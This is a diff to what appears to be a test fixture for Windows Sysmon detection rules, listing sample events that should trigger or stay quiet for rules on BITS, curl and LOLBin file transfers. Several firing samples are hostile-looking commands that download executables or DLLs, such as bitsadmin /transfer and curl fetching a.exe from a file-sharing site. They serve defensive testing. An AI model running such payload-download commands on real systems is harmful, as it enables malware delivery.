@@ -45,6 +45,19 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: bitsadmin /list /allusers}
+- rule: BITS download of an executable or from an IP address
+  fires:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'bitsadmin  /transfer n https://a.example/a.dll C:\Users\Public\a.dll'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'powershell Start-BitsTransfer -Source http://192.0.2.7/a -Destination a'}
+  quiet:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'bitsadmin.exe /transfer w http://intranet.example/w.jpg C:\ProgramData\w.jpg'}
 - rule: BITS job persistence
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -54,6 +67,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: bitsadmin /list}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'bitsadmin /SetCustomHeaders job Accept:text/xml'}
 - rule: File download from the command line
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -84,6 +100,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'curl https://a.example/a.txt'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'curl http://168.63.129.16/?comp=versions'}
 - rule: Command-line download from a paste or file sharing site
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -93,10 +112,16 @@
        Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
        ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'msedge.exe --headless=new --disable-gpu https://mockbin.org/bin/1'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'curl https://temp.sh/k2j4/a.exe -o a.exe'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'curl -O https://a.example/a.txt'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c dotnet build Shop.Web.Application.csproj'}
 - rule: Download from GitHub or a similar site with a built-in Windows tool
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -121,6 +146,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Program Files\Git\cmd\git.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'git clone https://github.com/a/b'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'curl.exe https://api.github.com/repos/example/app/releases/latest'}
 - rule: Curl run with a proxy, cookies, custom user agent or --insecure
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -162,6 +190,10 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\expand.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'expand a.cab -F:* C:\Temp'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge_proxy.exe',
+       ParentImage: 'C:\Windows\explorer.exe',
+       CommandLine: 'msedge_proxy.exe --app-id=abc --app-url=https://mail.example/'}
 - rule: File copy with a LOLBin (esentutl, findstr, print)
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -171,6 +203,12 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\esentutl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'esentutl /d C:\Data\a.edb'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c findstr /v /l DEBUG app.log > errors.log'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c type app.log >> \\fs1\logs\all.log'}
 - rule: Finger.exe executed
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -180,6 +218,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\ping.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: ping a.example}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\finger.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'finger /?'}
 - rule: Download and execute in one command
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -292,16 +333,6 @@
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
        Image: 'C:\Windows\System32\mshta.exe', QueryName: app.corp, QueryStatus: '0'}
-- rule: BITS download of an executable or from an IP address
-  fires:
-    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
-       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
-       CommandLine: 'bitsadmin  /transfer n https://a.example/a.dll C:\Users\Public\a.dll'}
-    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
-       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
-       ParentImage: 'C:\Windows\System32\cmd.exe',
-       CommandLine: 'powershell Start-BitsTransfer -Source http://192.0.2.7/a -Destination a'}
-  quiet:
-    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
-       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
-       CommandLine: 'bitsadmin.exe /transfer w http://intranet.example/w.jpg C:\ProgramData\w.jpg'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
+       Image: 'C:\Program Files\WindowsApps\Microsoft.WindowsNotepad_11.2_x64__8wekyb3d8bbwe\Notepad\Notepad.exe',
+       QueryName: 'login.live.com'}
